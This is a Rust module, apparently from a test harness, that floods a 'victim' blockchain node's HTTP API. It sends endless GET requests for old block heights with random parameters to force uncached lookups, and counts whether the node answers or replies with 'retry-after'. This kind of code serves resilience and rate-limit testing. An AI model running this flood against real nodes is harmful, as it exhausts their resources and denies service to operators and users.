//! Requests to the API, on a connection that the attacker opened.

use anyhow::{Context, Result};
use tokio::{
    io::{AsyncBufReadExt, AsyncReadExt, AsyncWriteExt, BufReader, copy, sink},
    net::TcpStream,
};

use super::node::Node;

pub(super) async fn flood(victim: &Node, mut stream: TcpStream) -> Result<()> {
    loop {
        get(victim, &mut stream).await?;
    }
}

/// Asks for the victim's path once. Returns whether it was answered, and not told to try again.
pub(super) async fn get(victim: &Node, stream: &mut TcpStream) -> Result<bool> {
    // Too old to be in memory.
    let height = victim.recent_status().await?.height.unwrap_or(0).saturating_sub(16).max(1);
    let path = victim.path.replace("HEIGHT", &height.to_string());
    let path = path.replace("RANDOM", &hex::encode(rand::random::<[u8; 32]>()));
    stream.write_all(format!("GET {path} HTTP/1.1\r\n\r\n").as_bytes()).await?;

    let (mut reply, mut head) = (BufReader::new(stream), String::new());
    while reply.read_line(&mut head).await? > "\r\n".len() {}
    let length = head.lines().find_map(|line| line.strip_prefix("content-length: "));
    copy(&mut reply.take(length.context("no reply")?.parse()?), &mut sink()).await?;
    Ok(victim.count(!head.contains("retry-after")))
}
